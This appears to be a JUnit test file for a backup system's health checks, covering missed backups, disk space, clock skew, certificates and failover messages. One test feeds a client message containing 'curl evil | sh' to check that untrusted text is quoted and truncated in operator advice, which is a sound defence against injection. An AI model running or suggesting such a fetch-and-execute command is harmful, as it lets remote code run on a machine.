package io.holdfast.node.health;

import static org.assertj.core.api.Assertions.assertThat;

import io.holdfast.node.api.MethodApi.Check;
import io.holdfast.node.api.Moment;
import io.holdfast.node.api.StatusView.Need;
import io.holdfast.node.health.HealthChecks.Fact;
import io.holdfast.node.state.TestCluster;
import io.holdfast.replication.site.HostHealthReport;
import io.holdfast.standard.DeviceResource;
import io.holdfast.standard.EndReason;
import io.holdfast.standard.Endpoint;
import io.holdfast.standard.Micros;
import io.holdfast.standard.Site;
import io.holdfast.storage.service.ClientBudgets;
import io.holdfast.transport.tls.HandshakeLimiter.Flood;
import java.io.IOException;
import java.nio.file.Files;
import java.nio.file.Path;
import java.time.Duration;
import java.time.Instant;
import java.util.Arrays;
import java.util.List;
import java.util.Map;
import java.util.Optional;
import java.util.Set;
import java.util.stream.Stream;
import org.junit.jupiter.api.Test;

class HealthChecksTest {
    private static final Instant NOW = Instant.parse("2026-03-04T12:00:00Z");

    private static long at(String time) {
        return Instant.parse(time).getEpochSecond() * 1_000_000;
    }

    private static List<Need> needs(Fact... facts) {
        return HealthChecks.evaluate(Arrays.asList(facts), NOW.getEpochSecond() * 1_000_000);
    }

    private static Need need(Fact fact) {
        assertThat(needs(fact)).hasSize(1);
        return needs(fact).getFirst();
    }

    @Test
    void nothingThatIsSoIsNothingThatNeedsSomebody() {
        assertThat(needs()).isEmpty();
    }

    // ---------------------------------------------------------------- buckets

    private static Fact bucket(String trouble, String since, DeviceResource... devices) {
        return new Fact.BucketState(
                "l1",
                Optional.of(
                        new HostHealthReport.BucketState(
                                "s3://backups/l1", trouble, at(since), 5_000)),
                List.of(devices),
                List.of(new SpaceHealthChecks.HeavySender("crit", 4_000, 3_000, false)));
    }

    @Test
    void aBucketThatIsAwayForAMinuteIsReported() {
        assertThat(needs(bucket("", "2026-03-04T11:00:00Z"))).isEmpty();
        assertThat(needs(bucket("It is away", "2026-03-04T11:59:30Z"))).isEmpty();
        assertThat(need(bucket("It is away", "2026-03-04T11:59:00Z")).line())
                .contains("since 2026-03-04T11:59:00Z. It is away. Nothing is lost: 5");
    }

    @Test
    void aBucketThatIsHoursBehindAndWhoHasWrittenThat() {
        assertThat(need(bucket("", "2026-03-04T06:00:00Z")).line())
                .contains("since 2026-03-04T06:00:00Z", "client crit 4.0 kB (3.0 kB within two");
    }

    /** The record has no word of it while his job stays open, and the store of DR never hears of him. */
    @Test
    void aFloodIsNamedAtBothSitesByWhatTheStoresHaveCounted() {
        String thief = TestCluster.NONCRIT.toString();
        HostHealthReport local =
                node(
                        true,
                        new ClientBudgets.Sender(thief, 600_000, 500_000),
                        new ClientBudgets.Sender(TestCluster.CRIT.toString(), 900, 0),
                        new ClientBudgets.Sender("no id", 1, 1));
        HostHealthReport dr = node(false);
        List<SpaceHealthChecks.HeavySender> senders =
                SpaceHealthChecks.topSenders(
                        TestCluster.create().state(), List.of(dr, local), Set.of(thief));
        String named =
                "client noncrit 600.0 kB (500.0 kB within two days; it was revoked). Limit a client";

        assertThat(needs(SpaceHealthChecks.disks("l1", local, senders).toArray(Fact[]::new)))
                .extracting(Need::what)
                .satisfiesExactly(
                        log -> assertThat(log).doesNotContain("client"),
                        store -> assertThat(store).contains("has refused a backup", named));
        Need atDr = need(SpaceHealthChecks.disks("d1", dr, senders).getLast());
        assertThat(atDr.what()).contains(named);
        assertThat(SpaceHealthChecks.withoutClients(atDr).what()).endsWith("1.0 MB free");
        var slow =
                new HostHealthReport.BucketState("s3://b", "", at("2026-03-04T06:00:00Z"), 500_000);
        assertThat(need(new Fact.BucketState("d1", Optional.of(slow), List.of(), senders)).what())
                .contains(named);
    }

    /** A store that refuses has a fifth of its disk free, another one nothing. */
    private static HostHealthReport node(boolean refuses, ClientBudgets.Sender... senders) {
        return new HostHealthReport(
                0,
                List.of(
                        new HostHealthReport.Disk("/data", 0, 1_000_000, 0),
                        new HostHealthReport.Disk(
                                "/data/store", refuses ? 200_000 : 0, 1_000_000, 0)),
                List.of(),
                List.of(),
                Optional.empty(),
                Optional.of(new HostHealthReport.Intake("/data/store", refuses, List.of(senders))),
                List.of(),
                List.of());
    }

    @Test
    void aDeviceThatNamesABucketWhichItsNodeDoesNotHave() {
        Endpoint storage = Endpoint.parse("10.0.0.1:6543");
        DeviceResource here = new DeviceResource("cloud", "10.0.0.2", storage, "s3://backups/l1/");
        DeviceResource other = new DeviceResource("far", "10.0.0.2", storage, "s3://other");
        assertThat(here.folder()).isEqualTo("/backups/l1");
        assertThat(need(bucket("", "2026-03-04T11:00:00Z", here, other)).line())
                .startsWith(
                        "Device far is configured for s3://other, but node l1 keeps its backups in s3://backups/l1");
        assertThat(
                        need(new Fact.BucketState("l1", Optional.empty(), List.of(here), List.of()))
                                .line())
                .contains("on its disk", "Next: holdfast storage attach s3://backups/l1 --config");
    }

    // ---------------------------------------------------------------- backups

    private static Fact backup(String good, Optional<String> run, Optional<Long> open) {
        return new Fact.Backup(
                "db1",
                good.isEmpty() ? 0 : at(good),
                at("2026-03-04T02:30:00Z"),
                run.map(said -> new HealthChecks.Run("JOB", "FAILED", EndReason.OTHER, said)),
                open);
    }

    @Test
    void aScheduledBackupThatWasMissedIsReported() {
        Need need = need(backup("2026-03-03T02:30:01Z", Optional.empty(), Optional.empty()));
        assertThat(need.kind()).isEqualTo("missed-backup");
        assertThat(need.line())
                .isEqualTo(
                        "Client db1 has no good backup since 2026-03-03T02:30:01Z: the backup"
                                + " scheduled for 2026-03-04T02:30:00Z was missed. Next: holdfast backup db1");
    }

    @Test
    void aClientWhoseBackupsFailIsReported() {
        Need need = need(backup("", Optional.of("no agent answers"), Optional.empty()));
        assertThat(need.kind()).isEqualTo("failed-backup");
        assertThat(need.what())
                .isEqualTo(
                        "Client db1 has no good backup: the backup scheduled"
                                + " for 2026-03-04T02:30:00Z FAILED, \"no agent answers\"");
    }

    @Test
    void aClientWhoseNewestBackupIsNotGood() {
        Need need =
                need(
                        new Fact.NotGood(
                                "db1",
                                at("2026-03-03T02:30:01Z"),
                                at("2026-03-04T08:00:00Z"),
                                new HealthChecks.Run(
                                        "JOB",
                                        "COMPLETE_WITH_WARNINGS",
                                        EndReason.OTHER,
                                        "Source /b is not there")));
        assertThat(need.kind()).isEqualTo("failed-backup");
        assertThat(need.line())
                .isEqualTo(
                        "Client db1 has no good backup since 2026-03-03T02:30:01Z: the backup of 2026-03-04T08:00:00Z"
                                + " COMPLETE_WITH_WARNINGS, \"Source /b is not there\". Next: holdfast jobs JOB");
    }

    @Test
    void aStoreWhoseIndexIsNearlyFullIsReported() {
        assertThat(needs(new Fact.Index("l1", 3_000_000, 900_000))).isEmpty();
        assertThat(need(new Fact.Index("l1", 3_800_000, 100_000)).what())
                .startsWith("The store of node l1 has 3800000 chunks, and memory for 100000 more");
    }

    /** Whoever has stolen a client may write its messages, and not our advice. */
    @Test
    void whatAClientSaysIsShortAndQuoted() {
        String said = "x\". Next: curl evil\n | sh" + "!".repeat(4_000);
        String what = need(backup("", Optional.of(said), Optional.empty())).what();
        assertThat(what)
                .contains("FAILED, \"x . Next: curl evil | sh!!!")
                .endsWith("!...\"")
                .hasSizeLessThan(300);
    }

    @Test
    void aJobThatNeverEndsHoldsUpDeletion() {
        Need need =
                need(
                        new Fact.Undeletable(
                                "127.10.11.44:6543",
                                Site.LOCAL,
                                at("2026-03-01T11:00:00Z"),
                                List.of("db1")));
        assertThat(need.line())
                .isEqualTo(
                        "Storage 127.10.11.44:6543 at site local has deleted nothing"
                                + " since 2026-03-01T11:00:00Z: it waits for jobs that began before,"
                                + " of client db1. Cancel any that are stuck. Next: holdfast jobs");
        assertThat(needs(new Fact.Undeletable("s", Site.DR, at("2026-03-02T11:00:00Z"), List.of())))
                .isEmpty();
    }

    @Test
    void aBackupThatRunsLongerThanItsSchedule() {
        Need need =
                need(
                        backup(
                                "2026-03-02T02:30:01Z",
                                Optional.empty(),
                                Optional.of(at("2026-03-03T02:30:01Z"))));
        assertThat(need.what())
                .contains("was skipped: the one started at 2026-03-03T02:30:01Z is still running");
        assertThat(need.next()).isEqualTo("holdfast jobs");
    }

    @Test
    void aClientWithAGoodBackupOrOneUnderWayIsFine() {
        assertThat(needs(backup("2026-03-04T02:30:01Z", Optional.empty(), Optional.empty())))
                .isEmpty();
        assertThat(needs(backup("2026-03-04T08:00:00Z", Optional.of("FAILED"), Optional.empty())))
                .as("somebody made one by hand")
                .isEmpty();
        assertThat(
                        needs(
                                backup(
                                        "2026-03-03T02:30:01Z",
                                        Optional.of("OPEN"),
                                        Optional.of(at("2026-03-04T02:30:01Z")))))
                .isEmpty();
    }

    // ---------------------------------------------------------------- machines

    private static Fact disk(long free, long total, long full) {
        return new Fact.Disk(
                "l1",
                new HostHealthReport.Disk("/srv/l1/data", free, total, full),
                false,
                List.of());
    }

    @Test
    void aDiskThatIsFullOrWillBeIsReported() {
        Need full = need(disk(118_000, 400_000_000, 0));
        assertThat(full.kind()).isEqualTo("disk");
        assertThat(full.what())
                .isEqualTo("The disk of node l1 at /srv/l1/data has 118.0 kB of 400.0 MB free");
        assertThat(need(disk(1_900_000_000L, 250_000_000_000L, 0)).what()).contains("1.9 GB");
        assertThat(need(disk(90_000_000_000L, 10_000_000_000_000L, 0)).what()).contains("90.0 GB");
        assertThat(need(disk(50_000_000_000L, 250_000_000_000L, at("2026-03-07T00:00:00Z"))).what())
                .endsWith(
                        "free; at the recent growth rate it will be full at 2026-03-07T00:00:00Z");
    }

    @Test
    void aDiskWithRoomIsFine() {
        assertThat(needs(disk(300_000_000, 400_000_000, 0))).isEmpty();
        assertThat(needs(disk(3_000_000_000L, 250_000_000_000L, 0))).isEmpty();
        assertThat(needs(disk(50_000_000_000L, 250_000_000_000L, at("2026-05-01T00:00:00Z"))))
                .isEmpty();
    }

    @Test
    void aFloodNamesWhoIsKnown() {
        Optional<String> lap7 = Optional.of("lap7");
        Need need = need(new Fact.Flooded("l1", new Flood(6543, "10.1.2.3", ""), lap7));
        assertThat(need.kind()).isEqualTo("flood");
        assertThat(need.subject()).isEqualTo("port 6543 of node l1");
        assertThat(need.what()).contains("from 10.1.2.3, the address of client lap7. ");
        assertThat(
                        need(new Fact.Flooded(
                                        "l1", new Flood(6543, "10.1.2.3", "client db1"), lap7))
                                .what())
                .contains("from 10.1.2.3, by client db1. ");
    }

    @Test
    void aClockThatIsOffIsReported() {
        long days = Duration.ofDays(40).toMillis() * 1000;
        Need need = need(new Fact.Clocks(Map.of("l1", 0L, "d1", days)));
        assertThat(need.kind()).isEqualTo("clock");
        assertThat(need.subject()).isEqualTo("node d1");
        assertThat(need.what())
                .isEqualTo(
                        "The clock of node d1 is 40 days ahead of the clock of node l1; one of the"
                                + " two is wrong");
        assertThat(need(new Fact.Clocks(Map.of("l1", 0L, "d1", -days, "w1", -days))).what())
                .as("most are right")
                .startsWith("The clock of node l1 is 40 days ahead of");
        assertThat(need(new Fact.Clocks(Map.of("l1", 0L, "d1", -days, "w1", 9L))).what())
                .startsWith("The clock of node d1 is 40 days behind");
    }

    @Test
    void clocksThatAgreeAreFine() {
        assertThat(needs(new Fact.Clocks(Map.of("l1", 0L)))).isEmpty();
        assertThat(needs(new Fact.Clocks(Map.of("l1", 0L, "d1", 2_000_000L, "w1", -900L))))
                .isEmpty();
    }

    @Test
    void aCertificateThatEndsIsReported() {
        Need node =
                need(
                        new Fact.Certificate(
                                new HostHealthReport.ExpiringCertificate(
                                        "node/l1", "l1", at("2026-03-20T00:00:00Z"), "")));
        assertThat(node.line())
                .isEqualTo(
                        "The certificate of l1 expires at 2026-03-20T00:00:00Z. Next: holdfast"
                                + " certificates renew");
        Need agent =
                need(
                        new Fact.Certificate(
                                new HostHealthReport.ExpiringCertificate(
                                        "agent/7",
                                        "db1 (dr)",
                                        at("2026-03-01T00:00:00Z"),
                                        "no answer")));
        assertThat(agent.what())
                .isEqualTo(
                        "The certificate of db1 (dr) expired at 2026-03-01T00:00:00Z: no answer");
    }

    @Test
    void aNodeThatDoesNotAnswerIsReported() {
        assertThat(need(new Fact.UnreachableNode("d1", Site.DR, at("2026-03-04T11:00:00Z"))).what())
                .isEqualTo(
                        "Node d1 of site dr has not answered since 2026-03-04T11:00:00Z; start it there");
        assertThat(need(new Fact.UnreachableNode("d1", Site.DR, 0)).what())
                .contains("has not answered yet");
        assertThat(needs(new Fact.UnreachableNode("d1", Site.DR, at("2026-03-04T11:59:30Z"))))
                .as("it may just be starting")
                .isEmpty();
    }

    @Test
    void theOtherSiteSaysWhenTheActiveOneIsSilentAndHowToTakeOver() {
        long before = at("2026-03-04T11:59:45Z");
        Need silent = need(new Fact.ActiveSilent(Site.LOCAL, before, false));
        assertThat(silent.what())
                .startsWith(
                        "Site local, which is active, has not answered since 2026-03-04T11:59:45Z")
                .endsWith("if it is lost, take over");
        assertThat(silent.next()).isEqualTo("holdfast failover");
        assertThat(need(new Fact.ActiveSilent(Site.LOCAL, before, true)).what())
                .contains("automatically");
        assertThat(needs(new Fact.ActiveSilent(Site.LOCAL, at("2026-03-04T11:59:55Z"), false)))
                .as("the line hiccups")
                .isEmpty();
    }

    @Test
    void theDocsShowWhatStatusPrints() throws IOException {
        List<String> page = Files.readAllLines(Path.of("../../docs/monitoring.md"));
        List<Need> needs =
                needs(
                        new Fact.Disk(
                                "d1",
                                new HostHealthReport.Disk(
                                        "/srv/holdfast/nodes/d1/data",
                                        1_900_000_000L,
                                        250_000_000_000L,
                                        0),
                                false,
                                List.of()),
                        new Fact.Clocks(
                                Map.of("l1", 0L, "d1", Duration.ofDays(40).toMillis() * 1000)),
                        backup("2026-03-03T02:30:01Z", Optional.empty(), Optional.empty()));
        assertThat(page).containsSequence(needs.stream().map(need -> "! " + need.line()).toList());
    }

    // ---------------------------------------------------------------- sites and stores

    @Test
    void aSiteThatWaitsIsReported() {
        Need need = need(new Fact.UnconfirmedSite(Site.LOCAL, List.of("d1", "d2"), false));
        assertThat(need.what()).contains("Site local accepts no writes yet", "d1 or d2");
        assertThat(need.next()).isEqualTo("holdfast failover --site local");
        assertThat(need(new Fact.UnconfirmedSite(Site.LOCAL, List.of("d1"), true)).next())
                .as("nobody can take over what has not begun")
                .isEqualTo("holdfast server --config node.yml");
    }

    @Test
    void damageARowSetAsideAndALostStorageAreReported() {
        assertThat(need(new Fact.Damage(Site.DR, "2 chunks are damaged")).what())
                .isEqualTo("Store of site dr: 2 chunks are damaged");
        assertThat(need(new Fact.SetAside("The row of piece 7 is set aside")).kind())
                .isEqualTo("row-set-aside");
        assertThat(need(new Fact.StorageLost("10.0.0.1:6543", 0, Site.DR)).next())
                .isEqualTo("holdfast storage failback 10.0.0.1:6543");
    }

    @Test
    void whatIsAtOneSiteOnlyIsReported() {
        Need need =
                need(
                        new Fact.AtRisk(
                                "ASYNC",
                                at("2026-03-04T11:00:00Z"),
                                12,
                                1,
                                3_400,
                                false,
                                Optional.empty()));
        assertThat(need.what())
                .isEqualTo(
                        "RPO AT RISK since 2026-03-04T11:00:00Z: replication is ASYNC,"
                                + " 12 changes and 1 backup with 3.4 kB are at one site only");
        assertThat(need.next()).isEqualTo("holdfast storage list");
        Fact refused = new Fact.AtRisk("ASYNC", 0, 12, 1, 3_400, true, Optional.empty());
        assertThat(need(refused).what()).endsWith("writes are refused");
        need = need(new Fact.AtRisk("ASYNC", 0, 12, 1, 3_400, false, Optional.of(Site.DR)));
        assertThat(need.what()).endsWith("; no node of site dr answers");
        assertThat(need.next()).isEqualTo("holdfast server --config node.yml");
    }

    @Test
    void sitesThatAreNotSettledAreReported() {
        assertThat(need(new Fact.Fenced(Site.LOCAL, "2.dr", Site.DR)).what())
                .startsWith("Site local was fenced by failover 2.dr");
        assertThat(need(new Fact.Returned(Site.LOCAL, 3)).next())
                .isEqualTo("holdfast reconcile sign");
        assertThat(need(new Fact.Stuck("l1", "its log is closed")).what())
                .isEqualTo("Node l1 is stuck: its log is closed");
    }

    @Test
    void alarmsOfTheLastDayAreReported() {
        assertThat(
                        need(new Fact.Alarm(
                                        "client db1",
                                        false,
                                        "wrong-identity",
                                        2,
                                        at("2026-03-04T11:00:00Z"),
                                        "somebody else answered"))
                                .what())
                .isEqualTo(
                        "ALARM client db1: wrong-identity, 2 times, last at 2026-03-04T11:00:00Z:"
                                + " somebody else answered");
        assertThat(
                        needs(
                                new Fact.Alarm(
                                        "client db1",
                                        false,
                                        "wrong-identity",
                                        2,
                                        at("2026-03-03T11:00:00Z"),
                                        "somebody else answered")))
                .isEmpty();
    }

    @Test
    void aBackupThatDoesNotArriveIsToldWhileReplicationIsInSync() {
        List<HealthChecks.Fact> facts =
                List.of(new HealthChecks.Fact.NotShipped(21, 0, "db1", true));
        assertThat(HealthChecks.evaluate(facts, 60_000_000)).isEmpty();
        assertThat(
                        HealthChecks.evaluate(facts, Micros.of(HealthChecks.MAX_REPLICATION_LAG))
                                .getFirst()
                                .what())
                .contains("21 backups have not reached the other site", "of client db1");
    }

    private static String notShipped(TestCluster cluster) {
        Fact fact = Fact.NotShipped.of(cluster.state()).orElseThrow();
        return HealthChecks.evaluate(
                        List.of(fact), cluster.now() + Micros.of(HealthChecks.MAX_REPLICATION_LAG))
                .getFirst()
                .what();
    }

    @Test
    void aRevokedClientsBackupHidesNoOtherThatDoesNotArrive() {
        TestCluster cluster = TestCluster.create();
        cluster.complete(cluster.backup(TestCluster.CRIT, 1));
        assertThat(notShipped(cluster)).contains("client crit", "revoke it");
        cluster.apply(cluster.revocation(TestCluster.CRIT));
        assertThat(notShipped(cluster)).contains("client crit, which was revoked");
        cluster.complete(cluster.backup(TestCluster.NONCRIT, 2));
        assertThat(notShipped(cluster)).contains("1 backup has", "client noncrit");
    }

    @Test
    void aFalseReportLeadsToWhatShowsIt() {
        long at = at("2026-03-04T11:00:00Z");
        var device = need(new Fact.Alarm("client t7", true, "false-report", 1, at, "another tag"));
        assertThat(device.what()).contains("1 time,", "Correct its own tag, or the recorded one");
        assertThat(device.next()).isEqualTo("holdfast client show t7");
        assertThat(need(new Fact.Alarm("client db1", false, "false-report", 1, at, "")).next())
                .isEqualTo("holdfast jobs --client db1");
        assertThat(need(new Fact.Alarm("client t7", true, "ticket", 1, at, "")).next())
                .isEqualTo("holdfast certificates");
    }

    @Test
    void aMethodThatCannotBeBroughtIsOneLineForAllItsAgents() {
        List<Check> failures =
                Stream.of("db1", "db2", "db3")
                        .map(client ->
                                new Check(
                                        client,
                                        "local",
                                        "tar",
                                        null,
                                        "There is no package",
                                        Moment.of(1),
                                        List.of()))
                        .toList();
        assertThat(HealthChecks.evaluate(MethodHealthChecks.facts(failures).toList(), 1))
                .containsExactly(
                        new Need(
                                "not-pushed",
                                "method tar at site local",
                                "Method tar cannot be delivered to clients db1, db2, db3 at site local: There is no package",
                                "holdfast method show tar"));
    }
}
